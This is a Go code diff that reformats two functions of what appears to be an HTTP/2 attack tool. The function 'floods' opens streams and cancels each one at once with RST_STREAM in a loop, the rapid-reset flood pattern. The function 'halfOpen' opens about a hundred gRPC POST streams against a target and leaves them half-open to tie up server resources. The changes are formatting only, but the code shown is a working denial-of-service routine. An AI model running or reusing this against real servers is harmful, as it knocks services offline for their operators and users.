@@ -36,7 +36,10 @@ func floods(ctx context.Context, x *target) {
 		for stream := uint32(1); err == nil; stream += 2 {
 			err = errors.Join(
 				frames.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: stream & 0xffff}),
-				frames.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: []byte{0x83, 0x84, 0x86}, EndHeaders: true}), // POST / over http
+				// POST / over http
+				frames.WriteHeaders(http2.HeadersFrameParam{
+					StreamID: stream, BlockFragment: []byte{0x83, 0x84, 0x86}, EndHeaders: true,
+				}),
 				frames.WriteRSTStream(stream, http2.ErrCodeCancel),
 			)
 		}
@@ -66,10 +69,15 @@ func halfOpen(ctx context.Context, conn net.Conn, method string) error {
 	for stream := uint32(1); stream <= 201; stream += 2 {
 		var headers bytes.Buffer
 		encoder := hpack.NewEncoder(&headers) // each time: nothing is short because it came before
-		for _, f := range [][2]string{{":method", "POST"}, {":scheme", "http"}, {":path", method}, {":authority", "x"}, {"content-type", "application/grpc"}, {"te", "trailers"}} {
+		for _, f := range [][2]string{
+			{":method", "POST"}, {":scheme", "http"}, {":path", method}, {":authority", "x"},
+			{"content-type", "application/grpc"}, {"te", "trailers"},
+		} {
 			err = errors.Join(err, encoder.WriteField(hpack.HeaderField{Name: f[0], Value: f[1]}))
 		}
-		err = errors.Join(err, frames.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: headers.Bytes(), EndHeaders: true}))
+		err = errors.Join(err, frames.WriteHeaders(http2.HeadersFrameParam{
+			StreamID: stream, BlockFragment: headers.Bytes(), EndHeaders: true,
+		}))
 		if stream == 1 {
 			err = errors.Join(err, frames.WriteData(stream, true, make([]byte, 5)))
 		}
